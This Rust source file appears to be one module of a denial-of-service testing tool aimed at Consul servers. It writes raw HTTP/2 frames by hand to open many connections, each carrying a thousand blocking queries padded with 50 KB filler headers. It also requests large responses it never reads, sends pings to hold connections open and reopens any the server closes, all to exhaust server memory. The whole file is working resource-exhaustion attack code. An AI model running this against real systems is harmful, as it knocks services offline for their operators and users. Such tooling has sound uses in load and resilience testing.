//! A hand-written HTTP/2 client that does what no library would: sends requests and never reads the responses.

use std::io::{self, ErrorKind, Read, Write};
use std::net::TcpStream;
use std::sync::atomic::{AtomicU64, Ordering};
use std::time::Duration;

use anyhow::{Context, Result};

use super::AttackTarget;
use crate::http::Request;

const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
const HEADERS: u8 = 1;
const SETTINGS: u8 = 4;
const PING: u8 = 6;
const CONTINUATION: u8 = 9;
const ACKNOWLEDGED: u8 = 1;
const END_STREAM: u8 = 1;
const END_HEADERS: u8 = 4;
/// The largest frame size that every server accepts.
const FRAME_BYTES_MAX: usize = 16_384;

/// Number of connections with blocking queries, and of queries per connection.
const CONNECTIONS: u8 = 20;
const QUERIES: u32 = 1000;
/// Header bytes per request; below the usual server limit.
const FILLER_BYTES: usize = 50_000;
/// Number of responses that are never read.
const UNREAD: u32 = 250;
/// Ping interval, which bounds how long a client takes to notice a closed connection.
const BETWEEN_PINGS: Duration = Duration::from_millis(200);

/// Checks that the server supports HTTP/2 on its plaintext port.
pub(super) fn check_supported(target: &AttackTarget) -> Result<()> {
    Http2Connection::open(target, 0).map(drop).context("the server does not support HTTP/2 on its plaintext port")
}

/// Sends blocking queries with large headers that the server may retain while they wait.
pub(super) fn blocking_queries(target: &AttackTarget) -> Result<u64> {
    let now = Request::new("GET", "/v1/health/service/none").send(target.http)?;
    let index = now.header("x-consul-index").context("response has no index")?;
    let path = format!("/v1/health/service/none?index={index}&wait=60s");
    attack(target, CONNECTIONS, QUERIES, FILLER_BYTES, |_| path.clone())
}

/// Requests large responses that cannot be shared between requests.
pub(super) fn unread(target: &AttackTarget) -> Result<u64> {
    attack(target, 1, UNREAD, 0, |iteration| format!("/v1/health/service/large?filter=Service.Port!={iteration}"))
}

/// Opens connections with `requests` requests each, and replaces every connection that the server closes.
fn attack(
    target: &AttackTarget,
    connections: u8,
    requests: u32,
    filler: usize,
    path: impl Fn(u32) -> String + Sync,
) -> Result<u64> {
    let sent = AtomicU64::new(0);
    target.run_clients(connections, |client, _| {
        let mut connection = Http2Connection::open(target, client)?;
        for iteration in 0..requests {
            connection.send_request(2 * iteration + 1, &path(iteration), filler)?;
            sent.fetch_add(1, Ordering::Relaxed);
        }
        connection.stay(target)
    });
    Ok(sent.into_inner())
}

/// One connection.
struct Http2Connection {
    stream: TcpStream,
}

impl Http2Connection {
    fn open(target: &AttackTarget, client: u8) -> io::Result<Self> {
        let mut stream = target.connect(client, target.http)?;
        stream.write_all(PREFACE)?;
        stream.write_all(&frame(SETTINGS, 0, 0, &[]))?;
        let mut head = [0; 9];
        stream.read_exact(&mut head)?;
        if head[3] != SETTINGS {
            return Err(ErrorKind::InvalidData.into());
        }
        let mut settings = vec![0; usize::from(u16::from_be_bytes([head[1], head[2]]))];
        stream.read_exact(&mut settings)?;
        stream.write_all(&frame(SETTINGS, ACKNOWLEDGED, 0, &[]))?;
        Ok(Self { stream })
    }

    fn send_request(&mut self, stream: u32, path: &str, filler: usize) -> io::Result<()> {
        // GET, http, then `:path` and `:authority` by their indexes in the static table.
        let mut block = vec![0x82, 0x86, 0x04];
        text(&mut block, path.as_bytes());
        block.push(0x01);
        text(&mut block, b"localhost");
        if filler > 0 {
            block.push(0x00);
            text(&mut block, b"x-filler");
            text(&mut block, &vec![b'x'; filler]);
        }

        let parts: Vec<_> = block.chunks(FRAME_BYTES_MAX).collect();
        for (number, part) in parts.iter().enumerate() {
            let (kind, first) = if number == 0 { (HEADERS, END_STREAM) } else { (CONTINUATION, 0) };
            let last = if number + 1 == parts.len() { END_HEADERS } else { 0 };
            self.stream.write_all(&frame(kind, first | last, stream, part))?;
        }
        Ok(())
    }

    /// Keeps the connection open until the attack ends. Fails if the server closes it.
    fn stay(&mut self, target: &AttackTarget) -> io::Result<()> {
        while let Some(left) = target.time_left() {
            std::thread::sleep(left.min(BETWEEN_PINGS));
            self.stream.write_all(&frame(PING, 0, 0, &[0; 8]))?;
        }
        Ok(())
    }
}

fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = (payload.len() as u32).to_be_bytes();
    let mut frame = vec![length[1], length[2], length[3], kind, flags];
    frame.extend_from_slice(&stream.to_be_bytes());
    frame.extend_from_slice(payload);
    frame
}

/// Appends an HPACK string: the length in 7-bit groups, then the raw bytes.
fn text(block: &mut Vec<u8>, text: &[u8]) {
    const PREFIX_MAX: usize = 127;
    match text.len().checked_sub(PREFIX_MAX) {
        None => block.push(text.len() as u8),
        Some(mut rest) => {
            block.push(PREFIX_MAX as u8);
            while rest >= 128 {
                block.push((rest % 128) as u8 | 128);
                rest /= 128;
            }
            block.push(rest as u8);
        }
    }
    block.extend_from_slice(text);
}
